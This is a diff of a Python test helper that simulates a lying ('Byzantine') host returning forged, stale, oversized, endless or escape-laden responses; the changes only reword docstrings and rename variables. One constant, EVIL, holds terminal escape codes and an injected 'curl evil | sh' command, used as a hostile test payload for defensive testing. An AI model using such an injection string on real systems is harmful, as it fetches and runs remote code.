@@ -1,7 +1,7 @@
-"""A host that lies during a run: from some moment on it may answer anything, whatever it is asked.
+"""A Byzantine host that, from some call on, may give any response to any request.
 
-What is wrong on the liar itself is its own affair: no program can help a master that works against it. Nothing may go
-wrong on the laptop and on the honest hosts, and a run that fails must name the liar.
+Damage on that host does not count, because no tool can help a master that works against it. The laptop and the honest
+hosts must stay unharmed, and a run that fails must name the Byzantine host.
 """
 
 from __future__ import annotations
@@ -18,12 +18,12 @@ EVIL = "\x1b[2J\x1b]0;evil\x07zz; curl evil | sh #\n"
 
 
 class Lie(StrEnum):
-    """What a liar answers."""
+    """The kinds of false response."""
 
-    ANOTHERS = "another's words"
-    OLD = "its own old words"
-    HUGE = "too many words"
-    ENDLESS = "no end"
+    ANOTHERS = "another host's response"
+    OLD = "stale response"
+    HUGE = "oversized response"
+    ENDLESS = "endless response"
     ESCAPES = "escape codes"
     YES = "yes"
     NO = "no"
@@ -31,7 +31,7 @@ class Lie(StrEnum):
 
 @dataclass(slots=True)
 class Liar:
-    """The host ``name`` tells that lie from its call number ``since`` on, ``times`` times."""
+    """The host ``name``, which gives ``times`` false responses, starting at its call number ``since``."""
 
     name: str
     lie: Lie
@@ -39,11 +39,11 @@ class Liar:
     times: int = 10**6
     calls: int = field(default=0, repr=False)
     lies: int = field(default=0, repr=False)
-    _heard: dict[str, list[tuple[str, Output]]] = field(default_factory=dict, repr=False)
+    _responses: dict[str, list[tuple[str, Output]]] = field(default_factory=dict, repr=False)
     _records: dict[str, tuple[ActRecord, ...]] = field(default_factory=dict, repr=False)
 
     def lies_now(self, host: str) -> bool:
-        """Count a call of the liar; return whether it answers with a lie."""
+        """Count a call to the Byzantine host, and return True if the response is to be false."""
         if host != self.name:
             return False
         self.calls += 1
@@ -53,16 +53,16 @@ class Liar:
         return True
 
     async def look(self, host: str, command: Command, honest: Output) -> Output:
-        """Return the answer to a look."""
-        heard = self._heard.setdefault(command.argv[0], [])
-        heard.append((host, honest))
+        """Return the response to a probe."""
+        responses = self._responses.setdefault(command.argv[0], [])
+        responses.append((host, honest))
         if not self.lies_now(host):
             return honest
         match self.lie:
             case Lie.ANOTHERS:
-                return next((it for other, it in reversed(heard) if other != host), Output(0))
+                return next((output for other, output in reversed(responses) if other != host), Output(0))
             case Lie.OLD:
-                return next(it for other, it in heard if other == host)
+                return next(output for other, output in responses if other == host)
             case Lie.HUGE:
                 return Output(None, failure=Failure.TOO_LONG, detail=f"{host}: its answer has more than 72 MiB")
             case Lie.ENDLESS:
@@ -76,7 +76,7 @@ class Liar:
                 return Output(1, b"no\n")
 
     async def acts(self, host: str, commands: Sequence[Command]) -> tuple[Outcome, ...] | None:
-        """Return how the liar says that acts have ended, none of which it has run; None if it runs them."""
+        """Return forged outcomes for actions that the host has not run, or None if the host runs them."""
         if not self.lies_now(host):
             return None
         match self.lie:
@@ -91,11 +91,11 @@ class Liar:
                 return (Outcome(Ended.FAILED, 1, EVIL, "exit status 1"),)
 
     def settle(self, host: str, honest: Settled) -> Settled:
-        """Return the answer to a settle: the markers of all steps that a run has on this host."""
+        """Return the response to a settle, which holds the markers of the run's steps on this host."""
         self._records[host] = honest.records
         if not honest.ok or not self.lies_now(host):
             return honest
-        others = tuple(record for it, records in self._records.items() if it != host for record in records)
+        others = tuple(record for name, records in self._records.items() if name != host for record in records)
         match self.lie:
             case Lie.ANOTHERS:
                 return Settled(others)
